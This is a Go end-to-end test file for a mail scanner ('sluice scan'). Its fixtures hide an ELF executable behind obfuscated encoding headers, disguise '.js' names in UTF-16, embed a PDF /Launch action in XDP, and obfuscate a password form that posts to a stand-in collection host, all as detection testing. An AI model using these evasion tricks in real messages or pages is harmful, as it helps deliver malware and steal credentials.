package e2e

import (
	"encoding/base64"
	"encoding/json"
	"fmt"
	"slices"
	"strings"
	"testing"
)

// rulesOfAttachment returns the rules that "sluice scan" finds in a message with one attachment.
func rulesOfAttachment(t *testing.T, fields, content string) (rules []string) {
	t.Helper()
	message := "From: a@x.test\r\nTo: b@y.test\r\nSubject: Yours\r\nMIME-Version: 1.0\r\nContent-Type: multipart/mixed; boundary=b\r\n\r\n" +
		"--b\r\nContent-Type: text/plain\r\n\r\nHere it is.\r\n--b\r\n" + fields + "\r\n\r\n" + content + "\r\n--b--\r\n"
	_, out, errs := command(t, message, "scan", "--json", "-")
	var result struct{ Findings []struct{ Rule string } }
	if err := json.Unmarshal([]byte(out), &result); err != nil {
		t.Fatalf("%v\n%s%s", err, out, errs)
	}
	for _, f := range result.Findings {
		rules = append(rules, f.Rule)
	}
	return rules
}

// eachOctet writes every octet of s in a format.
func eachOctet(format, s string) string {
	var b strings.Builder
	for _, c := range []byte(s) {
		fmt.Fprintf(&b, format, c)
	}
	return b.String()
}

func inBase64(s string) string { return base64.StdEncoding.EncodeToString([]byte(s)) }

func TestCommentsHideNoEncoding(t *testing.T) {
	t.Parallel()
	program := inBase64("\x7fELF\x02\x01\x01" + strings.Repeat("\x00", 57))
	for _, name := range []string{"base64", "bas()e64", "b(a)a(s(e\\)))se64", "(x) base (y)\r\n 64", "base64 (not closed"} {
		if got := rulesOfAttachment(t, "Content-Type: application/octet-stream\r\nContent-Transfer-Encoding: "+name, program); !slices.Contains(got, "attachment.executable") && !slices.Contains(got, "attachment.banned") {
			t.Errorf("%q: %v", name, got)
		}
	}
}

func TestNameInUTF16WithoutMark(t *testing.T) {
	t.Parallel()
	for name, banned := range map[string]bool{"offer.js": true, "offer.txt": false} {
		for _, units := range []string{eachOctet("\x00%c", name), eachOctet("%c\x00", name)} {
			for _, parameter := range []string{
				"filename*=utf-16''" + eachOctet("%%%02X", units),
				`filename="=?UTF-16?B?` + inBase64(units) + `?="`,
				`filename="=?ucs-2?Q?` + eachOctet("=%02X", units) + `?="`,
			} {
				if got := rulesOfAttachment(t, "Content-Disposition: attachment; "+parameter, "text"); slices.Contains(got, "attachment.banned") != banned {
					t.Errorf("%s: %v", parameter, got)
				}
			}
		}
	}
}

func TestPDFInsideXDP(t *testing.T) {
	t.Parallel()
	pdf := inBase64("%PDF-1.4\n1 0 obj\n<< /Type /Catalog /OpenAction << /S /Launch /F (notes.bat) >> >>\nendobj\ntrailer\n<< /Root 1 0 R >>\n%%EOF\n")
	const declaration = `<?xml version="1.0"?>` + "\r\n" + `<?xfa generator="x"?>` + "\r\n"
	form := func(prefix, chunks string) string {
		return "<" + prefix + `xdp xmlns:xdp="http://ns.adobe.com/xdp/"><pdf xmlns="http://ns.adobe.com/xdp/pdf/"><document>` + chunks + "</document></pdf></" + prefix + "xdp>"
	}
	for _, content := range []string{
		declaration + form("xdp:", "<chunk>"+pdf+"</chunk>"),
		form("", "<chunk>\r\n<![CDATA["+pdf[:40]+"]]><!-- -->"+pdf[40:]+"</chunk>"),
		declaration + "<!--" + strings.Repeat("padding\r\n", 1000) + "-->" + form("x:", "<p:chunk>"+pdf+"</p:chunk>"),
	} {
		if got := rulesOfAttachment(t, "Content-Type: application/octet-stream; name=form.xdp", content); !slices.Contains(got, "pdf.launch") {
			t.Errorf("%.80q: %v", content, got)
		}
	}
}

func TestAttachedPageAsksForPassword(t *testing.T) {
	t.Parallel()
	const form = `<form action="https://collect.test/"><input name=u><INPUT name=p TYPE = "Password"></form>`
	write := func(code string) string { return "<html><script>document.write(" + code + ")</script></html>" }
	percent := eachOctet("%%%02X", form)
	for page, want := range map[string]string{
		"<html>" + form:                                                          "html.password",
		write("unescape('" + percent + "')"):                                     "html.hidden_password",
		write("unescape('%3Cinput%20type%3D%22password%22%3E')"):                 "html.hidden_password",
		write("unescape(unescape('" + eachOctet("%%25%02X", form) + "'))"):       "html.hidden_password",
		write("'" + eachOctet(`\x%02x`, form) + "'"):                             "html.hidden_password",
		write("atob('" + inBase64(form) + "')"):                                  "html.hidden_password",
		write("unescape(atob('" + inBase64(percent) + "'))"):                     "html.hidden_password",
		write("String.fromCharCode(" + eachOctet("%d,", form) + ")"):             "html.hidden_password",
		write(`'<input ty' + 'pe="pass' + "wo" + 'rd">'`):                        "html.hidden_password",
		write("unescape('" + eachOctet("%%%02X", "<p>Your password</p>") + "')"): "",
		`<html><style>p, input[type="password"] { color: red }</style>`:          "",
		"<html><p>Type your password. Keep type and password apart.":             "",
	} {
		got := rulesOfAttachment(t, "Content-Type: text/html; name=bill.html\r\nContent-Disposition: attachment", page)
		if got = slices.DeleteFunc(got, func(r string) bool { return !strings.HasSuffix(r, "password") }); strings.Join(got, " ") != want {
			t.Errorf("%.80s: %v, want %q", page, got, want)
		}
	}
}
